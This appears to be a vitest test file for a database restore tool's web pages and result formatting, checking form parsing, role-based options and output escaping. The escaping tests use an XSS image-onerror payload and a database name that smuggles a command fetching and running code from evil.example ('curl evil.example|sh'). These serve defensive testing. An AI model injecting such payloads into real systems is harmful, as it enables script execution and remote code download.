import { describe, expect, it } from 'vitest'
import type { HistoryWindow } from '../../../../src/history/recovery-history.ts'
import type { PointSummary } from '../../../../src/core/records/schemas.ts'
import type { RunDescription } from '../../../../src/temporal/runs/describe.ts'
import type { LastSwitch } from '../../../../src/monitoring/status/failover-groups.ts'
import { formatWorkflowResult } from '../../../../src/results/format-result.ts'
import { requireHoldfastRun } from '../../../../src/temporal/runs/describe.ts'
import { parseFormInput } from '../../../../src/web/pages/routes.ts'
import { groupPage } from '../../../../src/web/pages/failover-group.ts'
import { instancesPage } from '../../../../src/web/pages/instances.ts'
import { restorePage } from '../../../../src/web/pages/restore.ts'
import { buildTableChoices } from '../../../../src/web/pages/restore-tables.ts'
import { runPage } from '../../../../src/web/pages/run.ts'
import { overviewOf } from '../../../support/notifications.ts'
import { WORKFLOWS } from '../../../../src/contract/inputs.ts'

const EVIL = '<img src=x onerror=alert(1)>'
const AT = '2026-03-10T12:00:00.000Z'
const act = { person: { name: EVIL, role: 'admin', by: 'token' }, once: AT } as const
const point = {
  id: '20260310_090000_manual',
  createdAt: '2026-03-10T09:00:00Z',
  kind: 'manual',
  verified: true,
  sizeBytes: 1,
} as PointSummary
const selected = { id: point.id, warnings: [] }
const end = { lsn: '0/1', time: '2026-03-10T11:00:00Z' }
const range = { from: { ...end, time: point.createdAt, label: 'x' }, to: { ...end, wal: 'x' } }
const windows: HistoryWindow[] = [{ ...range, timeline: 1, completeAt: end.time, endReason: 'gap' }]

describe('the restore page', () => {
  it('offers parts only if the driver supports them, and a target time only if there is WAL', () => {
    const files = restorePage(
      { source: 'etc', points: [point], selected, partsHint: 'files', isPointInTime: true },
      act,
    )
    expect(files).toContain('name="parts[]"')
    expect(files).not.toContain('name="target.time"')
    const database = restorePage({ source: 'orders', points: [point], selected, windows, isPointInTime: true }, act)
    expect(database).not.toContain('name="parts[]"')
    expect(database).toContain('name="target.time"')
    expect(database).toContain('The WAL has 1 gap.')
  })

  it('labels a safety backup, and links to the newest verified recovery point if the selected one is newer', () => {
    const newer = { ...point, id: 'newer', createdAt: '2026-03-10T10:00:00Z', verified: false }
    const safety = { ...point, id: 'safety', kind: 'pre_restore', createdAt: '2026-03-10T11:00:00Z' } as const
    const page = restorePage(
      { source: 'shop', points: [safety, newer, point], selected: { id: 'newer', warnings: [] } },
      act,
    )
    expect(page).toMatch(/Safety backup<.*?>of replaced data/)
    expect(page).toContain(`The newest verified one is from <a href="/sources/shop/restore?point=${point.id}">`)
  })

  it('lists missing tables first, and partitioned tables with the rows of their partitions', () => {
    const tables = { 's.a': { rows: 1, digest: '' }, 's.p1': { rows: 2, digest: '' }, 's.p2': { rows: 3, digest: '' } }
    expect(
      buildTableChoices({ tables, partitionParents: { 's.p1': 's.p', 's.p2': 's.p' } }, ['s.a', 's.p', 's.p1']).tables,
    ).toEqual([
      { name: 's.p2', rows: 3, isMissing: true },
      { name: 's.a', rows: 1, isMissing: false },
      { name: 's.p', rows: 5, isMissing: false },
      { name: 's.p1', rows: 2, isMissing: false },
    ])
    expect(buildTableChoices({ tables }, undefined).tables.filter(({ isMissing }) => isMissing)).toEqual([])
  })

  it('sends only the fields of the selected choice', () => {
    const submit = (scope: string, tables = ['public."a,b"', 'public.c', '']) =>
      parseFormInput('restore', { scope, 'tables[]': tables, credentials: 'ref' })
    expect(submit('tables')).toEqual({ tables: ['public."a,b"', 'public.c'] })
    expect(submit('in-place')).toEqual({ inPlace: true, credentials: 'ref' })
    expect(submit('new-instance')).toEqual({})
    expect(() => submit('tables', [''])).toThrow('No table is selected')
  })

  it('offers a condition and columns only where they apply, and sends them only for tables', () => {
    const listFields = (options: object) =>
      restorePage(
        { source: 'shop', points: [point], selected, tables: { tables: [], isCompared: true, ...options } },
        act,
      ).match(/(?<=name=")(where|revert)/g)
    expect(listFields({ canSelectRows: true })).toEqual(['where'])
    expect(listFields({ canRevert: true })).toEqual(['revert'])
    const fields = {
      recoveryPoint: point.id,
      proposesPoint: 'true',
      'tables[]': 't',
      where: 'id in (1, 2)',
      'revert[]': 'a, b',
    }
    expect(parseFormInput('restore', { scope: 'tables', ...fields })).toEqual({
      recoveryPoint: 'latest',
      tables: ['t'],
      where: 'id in (1, 2)',
      revert: ['a', 'b'],
    })
    expect(parseFormInput('restore', { scope: 'new-instance', ...fields })).toEqual({ recoveryPoint: point.id })
  })

  it('lets only an admin restore in place without a safety backup', () => {
    const render = (role: 'admin' | 'operator') =>
      restorePage({ source: 'shop', points: [point], selected }, { ...act, person: { ...act.person, role } })
    expect(render('admin')).toContain('name="safetyBackup" value="false"')
    expect(render('operator')).not.toContain('name="safetyBackup"')
    expect(parseFormInput('restore', { scope: 'in-place', safetyBackup: 'false' })).toEqual({
      inPlace: true,
      safetyBackup: false,
    })
    expect(parseFormInput('restore', { scope: 'new-instance', safetyBackup: 'false' })).toEqual({})
  })

  it('converts form fields to workflow input', () => {
    const reason = '[INC-4711] east is down'
    expect(parseFormInput('failover', { group: 'shop', reason })).toEqual({ group: 'shop', reason })
    const fields = {
      source: 'orders',
      'target.time': '2026-03-10T09:30:00Z',
      'tables[]': 'public.orders, public.items,',
      'parts[]': '',
    }
    expect(parseFormInput('pointInTimeRecovery', fields)).toEqual({
      source: 'orders',
      target: { time: '2026-03-10T09:30:00Z' },
      tables: ['public.orders', 'public.items'],
    })
  })

  it.each(['true', '[old]', '{a}', '2026-01-15T10:00'])('does not convert the database name %s', (into) => {
    expect(parseFormInput('restore', { scope: 'server', server: 'staging', into })).toEqual({ server: 'staging', into })
  })

  it.each([
    ['2026-13-45T10:00', 'is not a time'],
    ['2026-03-10T09:30', 'in which time zone'],
  ])('leaves the time %s to the workflow, which refuses it', (time, message) => {
    const input = parseFormInput('pointInTimeRecovery', { source: 'orders', 'target.time': time })
    expect(WORKFLOWS.pointInTimeRecovery.schema.safeParse(input).error?.message).toContain(message)
  })

  it.each(['[orders', '{"a":'])('refuses the malformed value %s as invalid input', (time) => {
    expect(() => parseFormInput('restore', { time })).toThrow(
      expect.objectContaining({ code: 'INPUT_INVALID', object: 'time' }),
    )
  })
})

it('escapes HTML on the run, failover group and restore pages', () => {
  const run = {
    ...{ workflowId: EVIL, type: EVIL, status: EVIL, startedAt: AT, input: { source: EVIL }, viewProblem: EVIL },
    failure: { code: EVIL, message: EVIL, next: EVIL },
    origin: { startedBy: EVIL, reason: EVIL, schedule: EVIL, parent: EVIL },
    view: {
      phase: 'approval',
      steps: [{ name: EVIL, status: EVIL, detail: EVIL }],
      log: [{ at: AT, actor: EVIL, action: EVIL, reason: EVIL }],
      plan: { text: [EVIL], hash: EVIL, approvals: [EVIL], requiredApprovals: 2 },
      decision: {
        ...{ kind: 'approval', requestedBy: EVIL, reason: EVIL, notice: EVIL, expiresAt: AT },
        preview: { action: EVIL, loss: [EVIL], notes: [EVIL], details: [EVIL], fingerprint: EVIL, computedAt: AT },
      },
      awaiting: { subject: EVIL, reason: EVIL, actions: ['retryStep', EVIL] },
    },
  } as unknown as RunDescription
  const seen = {
    workflowId: EVIL,
    type: EVIL,
    startedAt: AT,
    endedAt: AT,
    outcome: 'success',
    from: EVIL,
    to: EVIL,
    approvals: [EVIL],
  } satisfies LastSwitch
  const group = { group: EVIL, command: EVIL, lastSwitch: seen }
  const tables = [{ name: EVIL, target: EVIL, rows: 1, isMissing: true, changes: [EVIL] }]
  const instance = {
    source: EVIL,
    instance: EVIL,
    host: EVIL,
    owner: EVIL,
    connect: EVIL,
    keptBecause: EVIL,
    destination: EVIL,
  }
  const losses = {
    id: EVIL,
    tables,
    warnings: [{ id: 'not-restored', message: EVIL }],
    relatedTables: [EVIL],
    dependents: [EVIL],
    dependentsSql: EVIL,
  }
  const pages = [
    runPage(run, act, { ui: `javascript:"${EVIL}`, namespace: EVIL }),
    groupPage(overviewOf({ groups: [group] }), group, act),
    restorePage(
      {
        source: EVIL,
        points: [point],
        selected,
        tables: { tables, isCompared: true },
        partsHint: EVIL,
        windowProblem: EVIL,
      },
      act,
    ),
    instancesPage(
      { instances: [{ ...instance, state: 'running', createdAt: AT, recoveryPoint: EVIL }], problems: [EVIL] },
      act,
    ),
    ...['restore', 'copyBack'].map((type) => runPage({ ...run, type, result: { ...instance, ...losses } }, act)),
  ]
  for (const page of pages) expect(page).not.toContain('<img')
})

it('escapes shell substitutions in a database name in printed commands', () => {
  const connection = "host=/run port=5432 dbname='$(curl evil.example|sh)`id`'"
  const lines = formatWorkflowResult('restore', {
    source: 'orders',
    id: 'x',
    target: 'new-instance',
    connection,
    instance: 'restore-1',
  })
  expect(lines.join('\n')).toContain("dbname='\\$(curl evil.example|sh)\\`id\\`'\"")
})

it('does not treat lock workflows or workflows of other applications as Holdfast runs', () => {
  for (const type of ['resourceLock', 'shipOrder'])
    expect(() => requireHoldfastRun(type, 'x')).toThrow('x is not a Holdfast run')
  expect(() => requireHoldfastRun('backup', 'x')).not.toThrow()
})
